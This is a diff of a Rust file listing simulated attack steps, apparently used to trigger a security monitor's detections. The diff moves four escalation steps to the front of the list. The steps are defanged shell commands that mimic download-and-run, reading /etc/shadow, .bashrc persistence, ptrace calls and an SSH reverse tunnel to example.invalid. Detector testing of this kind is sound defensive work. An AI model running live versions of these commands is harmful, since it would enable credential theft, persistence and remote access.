@@ -18,6 +18,27 @@ pub(super) const SHELL_FUNCTIONS: (&str, &str) = (
 );
 
 pub(super) const STEPS: &[AttackStep] = &[
+    // The escalations go first, because each fires only once and other steps would trigger them.
+    step(
+        "weak-signals",
+        "Multiple suspicious actions",
+        "unshare -U true; named true nmap; python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
+    ),
+    step(
+        "two-stages",
+        "Multi-stage attack",
+        "fetch /usr/bin/true stage; ./stage; cat /etc/shadow > /dev/null",
+    ),
+    step(
+        "three-stages",
+        "Foothold with theft and persistence",
+        "curl -s file:///dev/null | sh; cat /etc/shadow > /dev/null; echo x | tee $T/.bashrc",
+    ),
+    step(
+        "service-takeover",
+        "Multiple warnings from a network service",
+        "technique service 'echo x; uname; head /etc/shadow > /dev/null' > /dev/null",
+    ),
     step(
         "download",
         DOWNLOAD_EXECUTED,
@@ -283,25 +304,5 @@ socket.create_connection(('10.9.0.1', 22))\"""#,
         "tunnel",
         "Network tunnel opened",
         "named true ssh -fNR 2222:localhost:22 example.invalid",
-    ),
-    step(
-        "weak-signals",
-        "Multiple suspicious actions",
-        "unshare -U true; named true nmap; python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
-    ),
-    step(
-        "two-stages",
-        "Multi-stage attack",
-        "fetch /usr/bin/true stage; ./stage; cat /etc/shadow > /dev/null",
-    ),
-    step(
-        "three-stages",
-        "Foothold with theft and persistence",
-        "curl -s file:///dev/null | sh; cat /etc/shadow > /dev/null; echo x | tee $T/.bashrc",
-    ),
-    step(
-        "service-takeover",
-        "Multiple warnings from a network service",
-        "technique service 'echo x; uname; head /etc/shadow > /dev/null' > /dev/null",
     ),
 ];
